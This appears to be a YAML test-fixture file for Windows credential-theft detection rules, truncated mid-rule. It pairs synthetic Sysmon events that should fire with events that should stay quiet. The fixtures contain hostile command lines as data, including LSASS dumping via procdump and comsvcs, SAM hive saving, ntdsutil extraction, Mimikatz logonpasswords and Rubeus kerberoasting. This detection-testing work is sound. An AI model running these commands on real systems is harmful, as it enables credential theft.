- rule: LSASS memory dump from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\procdump.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: procdump -accepteula -ma lsass.exe lsass.dmp}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32.exe C:\Windows\System32\comsvcs.dll, MiniDump 624 C:\a.dmp full'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rdrleakdiag.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rdrleakdiag.exe /p 832 /o C:\ /fullmemdmp /wait 1'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\procdump.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: procdump -ma w3wp.exe w3wp.dmp}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c tasklist | findstr lsass'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Python312\python.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'python -m lsprotocol'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c copy \\fs1\dumps\app.dmp .'}
- rule: LSASS process looked up from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c tasklist | findstr lsass'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c tasklist | findstr spoolsv'}
- rule: Process memory dump tool executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\procdump64.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: procdump64 -ma app.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\dtrace.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'dtrace.exe  -w "syscall:::return {lkd(0); exit(0);}"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\procdump64.exe', ParentImage: 'C:\Users\Public\sqlservr.exe',
       CommandLine: 'procdump64 -ma app.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft SQL Server\150\Shared\SqlDumper.exe',
       ParentImage: 'C:\Program Files\Microsoft SQL Server\MSSQL15.A\MSSQL\Binn\sqlservr.exe',
       CommandLine: SqlDumper.exe 1 0}
- rule: LSASS dump file created
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\Taskmgr.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\lsass (4).DMP'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\system32\cmd.exe', TargetFilename: 'C:\lsass.dmp'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WerFault.exe',
       TargetFilename: 'C:\ProgramData\Microsoft\Windows\WER\a.dmp'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\App\app.exe', TargetFilename: 'C:\App\Coredump.dmp'}
- rule: LSASS memory access by an unusual process
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Users\ann\a.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1010', CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\rundll32.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\system32\lsass.exe',
       SourceImage: 'C:\WindowsAzure\GuestAgent_2.7.1\WindowsAzureGuestAgent.exe',
       GrantedAccess: '0x1fffff'}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\system32\lsass.exe',
       SourceImage:
         'C:\Packages\Plugins\Microsoft.Compute.CustomScriptExtension\1.10\Downloads\a.exe',
       GrantedAccess: '0x1010'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\procexp.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1010', CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\System32\svchost.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1010',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1010',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\GoogleUpdate\a.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1410',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'D:\Program Files\Agent\agent.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1010',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4', SourceUser: 'EXAMPLE\ann'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\Agent\java.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1410', CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4',
       SourceUser: 'EXAMPLE\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\Backup\agent.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1410'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\svchost.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1fffff'}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\system32\lsass.exe',
       SourceImage: 'C:\WindowsAzure\GuestAgent_2.7.1\WindowsAzureGuestAgent.exe',
       GrantedAccess: '0x1410'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Tools\procexp64.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1410', CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'D:\Program Files\Agent\agent.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1010',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4', SourceUser: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\Agent\java.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1410', CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4',
       SourceUser: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|UNKNOWN(00007FFB1C2D)'}
- rule: LSASS memory access by an unverified tool or installer
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       SourceImage: 'C:\Users\Public\procexp64.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       SourceImage: 'C:\Program Files\a.exe', SourceUser: 'CORP\ann'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       SourceImage: 'C:\ProgramData\Amazon\amazon-ssm-agent.exe', SourceUser: 'CORP\ann'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|UNKNOWN(00007FFB1C2D)'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       SourceImage: 'C:\Program Files\Backup\agent.exe', SourceUser: 'NT AUTHORITY\SYSTEM'}
- rule: LSASS memory access with a suspicious call trace
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\Taskmgr.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\SYSTEM32\dbgcore.DLL+6cc'}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\system32\lsass.exe',
       SourceImage: 'C:\WindowsAzure\GuestAgent_2.7.1\WindowsAzureGuestAgent.exe',
       GrantedAccess: '0x1410', CallTrace: 'ntdll.dll+9d4c4|dbgcore.dll+6cfb'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\thor.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\SYSTEM32\dbgcore.DLL+6cc'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\SYSTEM32\dbgcore.DLL+6cc'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'D:\Program Files\Agent\agent.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\SYSTEM32\dbgcore.DLL+6cc',
       SourceUser: 'EXAMPLE\ann'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\Agent\java.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1410', CallTrace: 'UNKNOWN(000001)', SourceUser: 'EXAMPLE\ann'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\System32\dbgcore.dll+6cfb'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\Taskmgr.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1400',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4'}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 10, Computer: ws1.example,
       TargetImage: 'C:\Windows\system32\lsass.exe',
       SourceImage: 'C:\WindowsAzure\GuestAgent_2.7.1\WindowsAzureGuestAgent.exe',
       GrantedAccess: '0x1410', CallTrace: 'ntdll.dll+9d4c4|UNKNOWN(00007FF8A1B2C3D4)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'D:\Program Files\Agent\agent.exe',
       TargetImage: 'C:\Windows\system32\lsass.exe', GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\SYSTEM32\dbgcore.DLL+6cc',
       SourceUser: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\Agent\java.exe', TargetImage: 'C:\Windows\system32\lsass.exe',
       GrantedAccess: '0x1410', CallTrace: 'UNKNOWN(000001)', SourceUser: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|UNKNOWN(00007FFB1C2D)'}
- rule: LSASS opened by a memory dump library
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\rundll32.exe',
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\System32\dbgcore.dll+6cfb'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WerFault.exe',
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1fffff',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|C:\Windows\System32\dbgcore.dll+6cfb'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetImage: 'C:\Windows\System32\lsass.exe', GrantedAccess: '0x1410',
       CallTrace: 'C:\Windows\SYSTEM32\ntdll.dll+9d4c4|UNKNOWN(00007FFB1C2D)'}
- rule: Dump tool WerFaultSecure started by an unexpected parent process
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WerFaultSecure.exe', ParentImage: 'C:\Users\ann\a.exe',
       CommandLine: WerFaultSecure.exe /h /pid 3472 /tid 3476 /encfile 304 /cancel 364 /type
         268310}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WerFaultSecure.exe', ParentImage: 'C:\Users\Public\svchost.exe',
       CommandLine: 'WerFaultSecure.exe /h /pid 3472 /tid 3476 /encfile 304 /cancel 364 /type
         268310'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WerFaultSecure.exe',
       ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: WerFaultSecure.exe -u -p 1 -s 2}
- rule: Antivirus or EDR process accessed with dump or terminate rights
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\WerFaultSecure.exe',
       TargetImage: 'C:\ProgramData\Microsoft\Windows Defender\Platform\4.18.1-0\MsMpEng.exe',
       GrantedAccess: '0x1fffff'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Users\Public\svchost.exe',
       TargetImage: 'C:\ProgramData\Microsoft\Windows Defender\Platform\4.18.1-0\MsMpEng.exe',
       GrantedAccess: '0x1fffff'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetImage: 'C:\ProgramData\Microsoft\Windows Defender\Platform\4.18.1-0\MsMpEng.exe',
       GrantedAccess: '0x1fffff'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'D:\Program Files\Agent\agent.exe',
       TargetImage: 'C:\ProgramData\Microsoft\Windows Defender\Platform\4.18.1-0\MsMpEng.exe',
       GrantedAccess: '0x1fffff', SourceUser: 'EXAMPLE\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'C:\Windows\System32\csrss.exe',
       TargetImage: 'C:\ProgramData\Microsoft\Windows Defender\Platform\4.18.1-0\MsMpEng.exe',
       GrantedAccess: '0x1fffff'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 10, Computer: ws1.example,
       SourceImage: 'D:\Program Files\Agent\agent.exe',
       TargetImage: 'C:\ProgramData\Microsoft\Windows Defender\Platform\4.18.1-0\MsMpEng.exe',
       GrantedAccess: '0x1fffff', SourceUser: 'NT AUTHORITY\SYSTEM'}
- rule: SAM, SECURITY or SYSTEM hive dumped
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg  save HKLM\sam C:\Temp\s.hiv'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\esentutl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'esentutl.exe /y /vss C:\Windows\System32\config\SAM /d C:\Temp\SAM'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg export HKLM\Software\App a.reg'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c copy C:\App\config\default.json C:\Backup'}
- rule: Password hive (SAM or SECURITY) saved with reg.exe
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg save hklm\sam C:\Temp\a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg save hklm\system C:\Support\system.hiv'}
- rule: Credential hive or ntds.dit copy created
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', TargetFilename: 'C:\Temp\sam.hiv'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\ntdsutil.exe',
       TargetFilename: 'C:\Temp\Active Directory\ntds.dit'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetFilename: 'C:\Users\Public\System32\config\sam.hiv'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', TargetFilename: 'C:\$WINDOWS.~BT\sam.hiv'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\esentutl.exe', TargetFilename: 'C:\Windows\repair\ntds.dit'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\a.exe', TargetFilename: 'C:\$WINDOWS.~BT\SAM', User: 'CORP\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\lsass.exe', TargetFilename: 'C:\Windows\NTDS\ntds.dit'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetFilename: 'C:\Windows\System32\config\SAM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetFilename: 'C:\$WINDOWS.~BT\NewOS\Windows\System32\config\SAM',
       User: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Git\cmd\git.exe', TargetFilename: 'C:\src\app\Security'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe', TargetFilename: 'C:\src\site\.well-known\security.txt'}
- rule: Active Directory database (ntds.dit) extraction
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ntdsutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'ntdsutil "ac i ntds" "ifm" "create full c:\temp" q q'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ntdsutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'ntdsutil "ac i ntds" "ifm" "create full c:\temp" q q "files info"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ntdsutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: ntdsutil}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Install-ADDSForest -DatabasePath C:\Windows\NTDS'}
- rule: Ntdsutil executed
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\ntdsutil.exe',
       ParentProcessName: 'C:\Windows\System32\cmd.exe', CommandLine: 'ntdsutil  '}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\repadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: repadmin /showrepl}
- rule: Volume shadow copy created from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\vssadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'vssadmin create shadow /for=C:'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\vssadmin.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'vssadmin create shadow /for=C:'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\vssadmin.exe',
       ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'vssadmin create shadow /for=C:'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\vssadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: vssadmin list shadows}
- rule: Volume shadow copy accessed from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c mklink /d C:\s \\?\GLOBALROOT\Device\HarddiskVolumeShadowCopy1\'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'cmd /c mklink /d C:\s \\?\GLOBALROOT\Device\HarddiskVolumeShadowCopy1\'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'cmd /c mklink /d C:\s \\?\GLOBALROOT\Device\HarddiskVolumeShadowCopy1\'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\vssadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: vssadmin list shadows}
- rule: Mimikatz or Rubeus command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'a.exe "privilege::debug" "sekurlsa::logonpasswords" exit'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\r.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'r.exe kerberoast /outfile:h.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\code.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'a.exe "privilege::debug" "sekurlsa::logonpasswords" exit'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\klist.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: klist purge}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'WINWORD.EXE /n "C:\Reports\Detecting mimikatz.docx"'}
- rule: 'Kerberoasting: SPN enumeration from the command line'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\setspn.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'setspn -T example -Q */*'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\setspn.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: setspn -L srv1}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\dotnet\dotnet.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'dotnet add package System.IdentityModel.Tokens.Jwt'}
- rule: Stored credentials listed or added with cmdkey
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmdkey.exe',
       ParentImage: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
